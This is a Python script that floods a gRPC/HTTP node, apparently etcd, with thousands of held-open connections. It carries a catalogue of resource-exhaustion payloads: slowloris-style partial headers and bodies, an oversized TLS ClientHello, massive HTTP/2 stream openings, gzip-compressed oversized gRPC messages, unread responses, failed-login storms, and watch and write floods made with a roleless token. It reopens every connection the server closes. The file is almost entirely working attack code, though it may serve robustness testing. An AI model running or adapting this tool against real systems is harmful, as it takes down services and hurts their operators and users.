#!/usr/bin/env python3
"""Keeps connections open that do their worst without a role, and replaces those that the node closes.

usage: flood.py HOST:PORT CONNECTIONS TOKEN ATTACK...

TOKEN belongs to a user without a role. Prints "ready" when every connection has been opened once.
"""
import base64
import contextlib
import gzip
import itertools
import resource
import select
import socket
import struct
import sys

REFLECT = "/grpc.reflection.v1alpha.ServerReflection/ServerReflectionInfo"


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def varint(number):
    return bytes([number]) if number < 128 else bytes([number % 128 + 128]) + varint(number // 128)


def field(number, value):
    return bytes([number << 3 | 2]) + varint(len(value)) + value


def message(payload, compressed=False):
    payload = gzip.compress(payload) if compressed else payload
    return struct.pack(">BI", compressed, len(payload)) + payload


def http2(streams, path, body=None, method="POST", ends=False, window=0, **headers):
    """Returns the start of a connection that sends one request on many streams."""
    def text(value):
        return (bytes([len(value)]) if len(value) < 127 else b"\x7f" + varint(len(value) - 127)) + value.encode()

    fields = {":method": method, ":scheme": "http", ":path": path, ":authority": "localhost"} | headers
    if body is not None:
        fields |= {"content-type": "application/grpc", "grpc-encoding": "gzip"}
    first = b"".join(b"\x40" + text(name) + text(value) for name, value in fields.items())
    repeated = bytes(0x80 + 61 + index for index in range(len(fields), 0, -1))  # from the dynamic table
    parts = [b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n", frame(4, 0, 0, struct.pack(">HI", 4, window)), frame(4, 1, 0),
             frame(8, 0, 0, struct.pack(">I", 1 << 30))]
    for stream in range(1, 2 * streams, 2):
        parts.append(frame(1, 4 | (ends and body is None), stream, first if stream == 1 else repeated))
        if body is not None:
            parts.append(frame(0, ends, stream, body))
    return b"".join(parts)


def http1(line, *headers):
    return "\r\n".join([line + " HTTP/1.1", "Host: localhost", *headers, "", ""]).encode()


def attacks(token):
    """Returns what each kind of connection sends. No connection reads anything."""
    wrong = "Basic " + base64.b64encode(b"root:wrong").decode()
    return {
        "silent": b"",
        "handshake": b"\x16\x03\x01\x00\x08\x01\x01\xff\x00\x03\x03\x00\x00",  # announces a ClientHello of 128 KiB
        "headers": http1("GET /k", "X: " + "x" * 300000)[:-4],
        "body": http1("PUT /k", "Content-Length: 1500000") + bytes(1499999),
        "streams": http2(9000, "/k"),
        "health-watches": http2(5000, "/grpc.health.v1.Health/Watch", message(b""), ends=True),
        "watches": http2(200, "/etcdserverpb.Watch/Watch", message(field(1, field(1, b"k"))) * 100, token=token),
        "gzip-echo": http2(200, REFLECT, message(field(1, b"a" * 1400000) + field(7, b"*"), True)),
        "gzip-txn": http2(2000, "/etcdserverpb.KV/Txn", message(field(1, b"") * 4000, True), ends=True),
        "reflection": http2(200, REFLECT, message(field(4, b"etcdserverpb.KV")) * 100),
        "unread": http2(2000, "/metrics", method="GET", ends=True),
        "unread-socket": http2(2000, "/metrics", method="GET", ends=True, window=1 << 30),
        "heads": http2(9000, "/metrics", method="HEAD", ends=True),
        "pipeline": http1("HEAD /metrics") * 3000,
        "logins": http2(2000, "/etcdserverpb.Auth/Authenticate", message(field(1, b"root") + field(2, b"wrong")),
                        ends=True),
        "basic": http2(9000, "/k", method="GET", ends=True, authorization=wrong),
        "basic-body": http1("PUT /k", "Authorization: " + wrong, "Content-Length: 1500000") + bytes(1500000),
        "barriers": http2(9000, "/etcdserverpb.Auth/AuthStatus", message(b""), ends=True),
        "writes": http2(2000, "/etcdserverpb.KV/Put", message(field(1, b"k")), ends=True, token=token),
    }


def main(url, count, token, *names):
    resource.setrlimit(resource.RLIMIT_NOFILE, (resource.getrlimit(resource.RLIMIT_NOFILE)[1],) * 2)
    host, port = url.split(":")
    known = attacks(token)
    payloads = itertools.cycle([memoryview(known[name]) for name in names or known])
    poller, connections = select.epoll(), {}

    def connect(payload):
        link = socket.socket()
        link.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
        link.setsockopt(socket.SOL_SOCKET, socket.SO_SNDBUF, 65536)
        link.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 0))
        link.setblocking(False)
        link.connect_ex((host, int(port)))
        poller.register(link, select.EPOLLOUT | select.EPOLLRDHUP)
        connections[link.fileno()] = link, payload, payload
        send(link.fileno())  # With thousands of connections, the node could evict this one before its turn to send.

    def send(fd):
        link, payload, rest = connections[fd]
        with contextlib.suppress(OSError):  # The poller reports a closed connection.
            rest = rest[link.send(rest):]
        connections[fd] = link, payload, rest
        if not rest:
            poller.modify(fd, select.EPOLLRDHUP)

    for _ in range(int(count)):
        connect(next(payloads))
    print("ready", flush=True)
    while True:
        for fd, events in poller.poll():
            if events == select.EPOLLOUT:
                send(fd)
            else:
                link, payload, _ = connections.pop(fd)
                link.close()
                connect(payload)


if __name__ == "__main__":
    main(*sys.argv[1:])
